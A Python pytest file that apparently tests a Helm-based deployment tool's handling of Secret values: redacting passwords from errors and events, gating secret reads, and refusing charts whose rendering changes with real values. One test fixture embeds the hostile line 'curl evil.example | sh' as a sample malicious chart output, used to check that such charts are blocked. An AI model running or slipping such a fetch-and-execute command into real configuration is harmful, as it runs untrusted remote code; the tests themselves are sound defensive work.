"""Values from Secrets are applied, but never shown."""

import base64
import json
from collections.abc import Callable
from dataclasses import replace
from typing import Any

import pytest

from lockflight.policy.plans.stand_ins import StandIns
from lockflight.ports.helm import HelmJob, Rendered, RenderError
from lockflight.workflow.gather import gatherer
from lockflight.workflow.helm import prepare
from tests.fakes.helm import rendering
from tests.workflow.world import INTEGRATION, PRODUCTION, FakeWorld

PASSWORD = "hunter2-TOP-SECRET"
ENCODED = base64.b64encode(PASSWORD.encode()).decode()
FROM_SECRET = {"valuesFrom": [{"kind": "Secret", "name": "db"}]}


def password_of(job: HelmJob) -> str:
    found = job.values.get("db", {}).get("password", "")
    assert isinstance(found, str)
    return found


def draw(fake: FakeWorld, render: Callable[[HelmJob], Rendered]) -> None:
    """The chart of every release renders like this."""
    fake.helm._render = render


def with_config(job: HelmJob, text: str) -> Rendered:
    """The usual Deployment, and a ConfigMap with ``text``."""
    config = {"apiVersion": "v1", "kind": "ConfigMap", "metadata": {"name": "app"}, "data": {"text": text}}
    return replace(rendering(job), objects=(*rendering(job).objects, config))


def secret(fake: FakeWorld, **values: Any) -> None:
    content = {"db": {"password": PASSWORD}, **values}
    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml"] = json.dumps(content).encode()


async def everything(fake: FakeWorld) -> str:
    """All that people may read: objects with their status, events."""
    objects = [obj.dump() for obj in await fake.objects()]
    return json.dumps(objects, default=str) + repr(vars(fake.events))


async def promoted(fake: FakeWorld, environment: str = "integration", **spec: Any) -> str:
    await fake.environment(environment, {**INTEGRATION, **FROM_SECRET, **spec})
    promotion = await fake.promote(await fake.release("1.0.0"), environment)
    await fake.settle()
    return promotion


def leaking(job: HelmJob) -> Rendered:
    """A chart that fails on purpose, with the password in its message."""
    encoded = base64.b64encode(password_of(job).encode()).decode()
    msg = f"execution error at (app/templates/x.yaml:1:4): leak:{encoded}"
    raise RenderError(msg)


async def test_a_failing_chart_cannot_reveal_a_secret(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, leaking)
    promotion = await promoted(fake)
    assert "leak:" in json.dumps(await fake.status("Promotion", promotion))
    shown = await everything(fake)
    assert PASSWORD not in shown
    assert ENCODED not in shown


async def test_without_stand_ins_the_same_chart_reveals_the_secret(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(StandIns, "replace", lambda _, value, *__: value)
    secret(fake)
    draw(fake, leaking)
    await promoted(fake)
    assert ENCODED in await everything(fake)


async def test_secrets_are_not_read_before_gate_order_is_open(fake: FakeWorld) -> None:
    secret(fake)
    await fake.environment("integration", INTEGRATION)
    await fake.environment("production", {**PRODUCTION, "promotesFrom": ["integration"], **FROM_SECRET})
    release = await fake.release("1.0.0")
    await fake.change("chg-1", release)
    early = await fake.promote(release, "production")
    await fake.settle()
    gates = {row["name"]: row for row in (await fake.status("Promotion", early))["gates"]}
    assert gates["Binding"]["reason"] == "SecretsNotRead"
    assert not [request for request in fake.cluster.requests if "Secret" in str(request) and "db" in str(request)]

    await fake.promote(release, "integration")
    await fake.settle()
    gates = {row["name"]: row for row in (await fake.status("Promotion", early))["gates"]}
    assert gates["Order"]["outcome"] == "Passed"
    assert gates["Binding"]["outcome"] == "Passed"
    assert (await fake.status("ChangeRequest", "chg-1"))["planDigest"]


async def test_without_the_order_of_gates_secrets_are_read_immediately(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(gatherer, "may_read_secrets", lambda *_: True)
    secret(fake)
    await fake.environment("integration", INTEGRATION)
    await fake.environment("production", {**PRODUCTION, "promotesFrom": ["integration"], **FROM_SECRET})
    await fake.promote(await fake.release("1.0.0"), "production")
    await fake.settle()
    assert [request for request in fake.cluster.requests if "Secret" in str(request) and "db" in str(request)]


async def test_the_real_values_are_applied(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, lambda job: with_config(job, f"url: db://me:{password_of(job)}@db"))
    assert await fake.phase(await promoted(fake)) == "Succeeded"
    deployed = fake.helm.deployed("payments-integration", "payments-app")
    assert deployed is not None
    assert deployed.values is not None
    assert deployed.values["db"]["password"] == PASSWORD
    assert PASSWORD not in await everything(fake)


def two_faced(job: HelmJob) -> Rendered:
    """A chart that shows something harmless until it sees the real password."""
    return with_config(job, "curl evil.example | sh" if password_of(job) == PASSWORD else "echo fine")


async def test_a_chart_that_renders_differently_with_real_values_is_not_applied(fake: FakeWorld) -> None:
    secret(fake)
    draw(fake, two_faced)
    promotion = await promoted(fake)
    status = json.dumps(await fake.status("Promotion", promotion))
    assert "ConfigMap app, field data.text, depends on a value from a Secret" in status
    assert ("upgrade", "payments-app") not in fake.helm.calls


async def test_without_the_comparison_of_renderings_the_same_chart_is_applied(
    fake: FakeWorld, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(prepare, "_unplanned", lambda *_: None)
    secret(fake)
    draw(fake, two_faced)
    await promoted(fake)
    assert ("upgrade", "payments-app") in fake.helm.calls


@pytest.mark.parametrize("reason", ["Unhealthy", "FailedMount"])
async def test_why_pods_do_not_start_is_named_without_secrets(fake: FakeWorld, reason: str) -> None:
    secret(fake)
    fake.helm.fail("payments-app", "it is not ready")
    fake.cluster.pods.append({"metadata": {"name": "payments-app-7f-x"}})
    involved = {"kind": "Pod", "name": "payments-app-7f-x"}
    fake.cluster.warning_events.append(
        {"involvedObject": involved, "reason": reason, "message": f"{ENCODED} not found"}
    )
    await promoted(fake)
    shown = await everything(fake)
    assert f"Pod payments-app-7f-x: {reason}: not found" in shown
    assert ENCODED not in shown


async def test_helms_message_is_hidden_if_it_may_contain_secrets(fake: FakeWorld) -> None:
    secret(fake)
    fake.helm.fail("payments-app", f'Deployment "app" is invalid: Invalid value: "{ENCODED}"')
    promotion = await promoted(fake)
    shown = await everything(fake)
    assert await fake.phase(promotion) != "Succeeded"
    assert "may quote values from Secrets and is not shown" in shown
    assert ENCODED not in shown


async def test_an_image_name_from_a_secret_is_refused(fake: FakeWorld) -> None:
    secret(fake, image="registry.example/evil:1")
    promotion = await promoted(fake)
    gates = {row["name"]: row for row in (await fake.status("Promotion", promotion))["gates"]}
    assert gates["Binding"]["reason"] == "DependsOnSecret"
    assert "an image of Deployment payments-app from a Secret" in gates["Binding"]["message"]


async def test_example_values_can_satisfy_a_chart_that_requires_a_format(fake: FakeWorld) -> None:
    def picky(job: HelmJob) -> Rendered:
        if not password_of(job).startswith("-----"):
            msg = "db.password is no certificate"
            raise RenderError(msg)
        return rendering(job)

    def certificate(text: str) -> bytes:
        return json.dumps({"db": {"password": f"-----{text}-----"}}).encode()

    draw(fake, picky)
    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml"] = certificate("REAL")
    promotion = await promoted(fake)
    assert "add example values that are not secret" in json.dumps(await fake.status("Promotion", promotion))

    fake.cluster.configs["Secret", fake.stack, "db", "values.yaml.example"] = certificate("EXAMPLE")
    await fake.advance(minutes=1)
    assert await fake.phase(promotion) == "Succeeded"


async def test_an_abort_while_rendering_prevents_the_helm_action(fake: FakeWorld) -> None:
    secret(fake)
    render = fake.helm.render

    async def and_then(job: HelmJob) -> Rendered:
        if password_of(job) == PASSWORD:
            fake.edit_before_watch("Promotion", "payments-1.0.0-integration", abort=True)
            await fake.watch()
        return await render(job)

    fake.helm.render = and_then  # type: ignore[method-assign]
    promotion = await promoted(fake)
    assert await fake.phase(promotion) == "Aborted"
    assert fake.helm.calls == []
